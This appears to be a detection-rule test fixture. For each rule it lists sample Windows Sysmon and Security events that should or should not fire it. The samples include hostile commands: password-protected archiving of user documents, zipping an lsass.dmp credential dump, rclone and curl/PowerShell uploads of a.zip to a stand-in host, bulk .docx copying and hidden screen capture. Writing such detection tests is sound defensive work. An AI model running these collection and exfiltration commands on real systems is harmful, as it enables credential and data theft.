- rule: Password-protected or split archive created
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\rar.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rar.exe a -hpsecret -r a.rar C:\Users\ann\Documents'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\7-Zip\7z.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: '7z x a.zip'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\7-Zip\7z.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: '7z a logs.zip logs'}
- rule: Archive created from a memory dump or credential database
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\7-Zip\7z.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: '7z a a.zip lsass.dmp'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\7-Zip\7z.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: '7z a logs.zip logs'}
- rule: Archive created or extracted from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\tar.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'tar -cvf a.tar C:\Users\ann'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\tar.exe', ParentImage: 'C:\Program Files\nodejs\node.exe',
       CommandLine: tar -xf a.tgz}
- rule: Cloud transfer with rclone or a similar tool
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\rclone.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rclone.exe copy C:\Data remote:a --transfers 10'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\FileZilla\filezilla.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: '"C:\Program Files\FileZilla\filezilla.exe"'}
- rule: Cloud transfer tool (rclone) renamed or run in a suspicious way
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\svchost.exe', OriginalFileName: rclone.exe,
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: 'svchost.exe copy C:\Data m:'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\rclone.exe', OriginalFileName: rclone.exe,
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: 'rclone.exe copy C:\Data m:'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\rclone\rclone.exe', OriginalFileName: rclone.exe,
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: 'rclone.exe sync E:\b backup:b'}
- rule: File upload from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl -F "file=@C:\a.zip" https://a.example'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Invoke-WebRequest https://a.example -Method Post -InFile a.zip'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl -F "file=@C:\a.zip" https://a.example -e http://localhost'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl https://a.example'}
- rule: Bulk collection of documents or mail
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c for /R C:\Users %f in (*.docx) do copy %f C:\a'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'cmd /c for /R C:\Users %f in (*.docx) do copy %f C:\a'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'cmd /c for /R C:\Users %f in (*.docx) do copy %f C:\a'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c robocopy C:\Data D:\Backup /mir'}
- rule: Clipboard access from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\clip.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: clip}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\more.com', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: more}
- rule: Screen, audio or keystroke capture from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\psr.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'psr.exe /start /output C:\a.zip /sc 1 /gui 0'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\psr.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: psr.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add HKLM\SOFTWARE\Policies\Microsoft\Windows\WindowsAI /v DisableAIDataAnalysis /d 1'}
- rule: Payload smuggled in Windows service display names
  fires:
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentProcessName: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell  -command "Get-Service "a" | select -Expand DisplayName |out-file
         -append a.txt"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell "Get-Service | select DisplayName"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell "Get-Service | select Name,DisplayName | Out-File services.txt"'}
- rule: Fileless payload stored in the registry
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\wbem\wmiprvse.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\CrashControl\DumpFile',
       Details: '87,105,110'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\svchost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\CrashControl\DumpFile',
       Details: '%SystemRoot%\MEMORY.DMP'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Program Files\App\app.exe', TargetObject: 'HKU\S-1-5-21-1\Software\App\Columns',
       Details: '80,80,120,60,60,60,90,90,40,40,40,100,100,75'}
